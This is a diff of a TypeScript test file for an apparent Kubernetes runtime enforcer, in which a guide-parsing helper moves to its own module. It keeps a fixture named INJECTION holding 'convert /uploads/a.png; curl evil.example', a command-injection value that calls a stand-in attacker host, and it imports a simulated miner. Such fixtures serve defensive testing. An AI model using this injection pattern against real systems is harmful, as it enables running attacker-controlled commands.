@@ -1,12 +1,11 @@
 // The commands of "Run in production", for 300 workloads in 20 namespaces. 200 of them share one namespace.
-import { readFile } from 'node:fs/promises';
 import { expect, it } from 'vitest';
 import { type MemoryCluster, startCluster } from '../../harness/memory-cluster/cluster.ts';
 import type { MemoryPod, MemoryWorkload } from '../../harness/memory-cluster/memory-workload.ts';
 import type { DeployOptions } from '../../harness/memory-cluster/workload-manifest.ts';
+import { fromGuide } from './guide.ts';
 import { findCommands, listWaiting, MINER, pass, shell, type Start } from './scene.ts';
 
-const GUIDE = await readFile(new URL('../../../docs/guides/production.md', import.meta.url), 'utf8');
 const INJECTION = shell('convert /uploads/a.png; curl evil.example');
 const MIGRATION = shell('migrate up');
 const HOOK = { kind: 'Job', containers: [{ name: 'migrate', image: 'shop/migrate:1' }] } as const;
@@ -20,14 +19,6 @@ interface Application {
   workload: MemoryWorkload;
   /** Varies its values and generated names. */
   runs: number;
-}
-
-/** The first command of the guide that has these words. */
-function fromGuide(words: string): string {
-  const commands = Array.from(GUIDE.matchAll(/^\$ kubectl runtime-enforcer (.*)/gm), ([, line = '']) => line);
-  const found = commands.find((line) => `${line}\n`.includes(words));
-  if (found === undefined) throw new Error(`the guide has no command with "${words}"`);
-  return found;
 }
 
 function kindOf(index: number): Kind {
